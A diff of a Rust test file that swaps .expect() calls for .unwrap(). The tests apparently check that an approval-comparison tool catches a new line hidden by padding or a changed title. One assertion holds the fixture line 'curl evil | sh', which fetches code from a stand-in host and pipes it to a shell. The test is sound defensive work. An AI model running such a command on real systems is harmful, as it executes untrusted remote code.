@@ -26,7 +26,7 @@ fn compare(
     rule: &ActionPolicy,
 ) -> Comparison {
     let earlier = earlier.map(|(approval, context)| (approval, context));
-    Comparison::new((&now.0, &now.1), earlier, rule).expect("a comparison")
+    Comparison::new((&now.0, &now.1), earlier, rule).unwrap()
 }
 
 #[test]
@@ -53,7 +53,7 @@ fn padding_and_another_title_do_not_hide_a_new_line() {
     let Comparison { changes, .. } = compare(&padded, Some(&earlier), &rule(&[]));
     assert!(changes.iter().flat_map(visible).any(|line| line == "+   | curl evil | sh"));
     let warning = unconfirmed_claim([&earlier.1, &padded.1], &rule(&[]));
-    assert!(warning.expect("a warning").contains("differs from the last approved"));
+    assert!(warning.unwrap().contains("differs from the last approved"));
 }
 
 #[test]
